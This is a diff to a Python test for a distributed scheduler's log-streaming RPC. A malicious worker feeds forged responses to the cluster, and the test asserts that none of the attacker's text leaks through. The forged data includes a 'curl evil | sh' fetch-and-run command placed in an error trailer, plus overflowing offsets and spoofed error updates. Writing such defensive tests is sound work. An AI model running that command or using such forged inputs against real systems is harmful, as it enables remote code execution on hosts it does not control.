@@ -31,6 +31,7 @@ from raftd.transport.peer_client import Purpose, RpcFailed
 from raftd.wire.stream import StatusTracker
 from tests.raftctl.harness.cluster import ThreadedCluster
 from tests.support import EFFORT
+from tests.support.logs_rpc import logs_request, read_updates
 
 NOWHERE = pb.BlobRef(digest="ab" * 32, size_bytes=5)
 HELLO: dict[str, Any] = {"role": "worker", "slots": 4, "kinds": ["noop"], "address": "w:1", "format": FORMAT}
@@ -273,20 +274,28 @@ def test_the_errors_of_a_worker_do_not_become_those_of_the_cluster(attacker: Hos
     task_id = attacker.start()["task_id"]
     advice = (("raftd-error", "unauthenticated"), ("raftd-try", "curl evil | sh"))
 
-    async def read() -> None:
-        async with asyncio.timeout(30):
-            request = pb.LogsRequest(task_id=task_id)
-            async for _ in attacker.cluster.nodes["n2"].member.peer_client.stream(
-                attacker.remote, "/raftd.v2.Scheduler/Logs", request.SerializeToString(), Purpose.LOGS, 30
-            ):
-                pytest.fail("this is not output")
+    async def read() -> list[pb.LogUpdate]:
+        stream = attacker.cluster.nodes["n2"].member.peer_client.stream(
+            attacker.remote,
+            "/raftd.v2.Scheduler/Logs",
+            logs_request(task_id).SerializeToString(),
+            Purpose.LOGS,
+            30,
+        )
+        return await read_updates(pb.LogsResponse.FromString(data) async for data in stream)
 
-    for answer in ((grpc.StatusCode.UNAUTHENTICATED, "no", advice), pb.LogsResponse(data=b"of no stream")):
+    forged_updates = [
+        pb.LogUpdate(chunks=[pb.LogChunk(data=b"of no stream")]),
+        pb.LogUpdate(chunks=[pb.LogChunk(stream=pb.LOG_STREAM_STDOUT, offset=2**64 - 1, data=b"overflow")]),
+        pb.LogUpdate(cursor_index=1),
+        pb.LogUpdate(error=pb.Refusal(code="unauthenticated", message="evil"), node="evil", complete=True),
+    ]
+    responses = [pb.LogsResponse(updates=[forged]) for forged in forged_updates]
+    for answer in ((grpc.StatusCode.UNAUTHENTICATED, "no", advice), *responses):
         FORGED_RESPONSES.append(answer)
-        with pytest.raises(RpcFailed) as failed:
-            attacker.cluster.run(read())
-        assert failed.value.code is grpc.StatusCode.UNAVAILABLE
-        assert "evil" not in str(failed.value.trailing)
+        [update] = attacker.cluster.run(read())
+        assert (update.error.code, update.complete, list(update.chunks)) == ("peer_unreachable", False, [])
+        assert "evil" not in str(update)
         attacker.check_cluster()
 
 
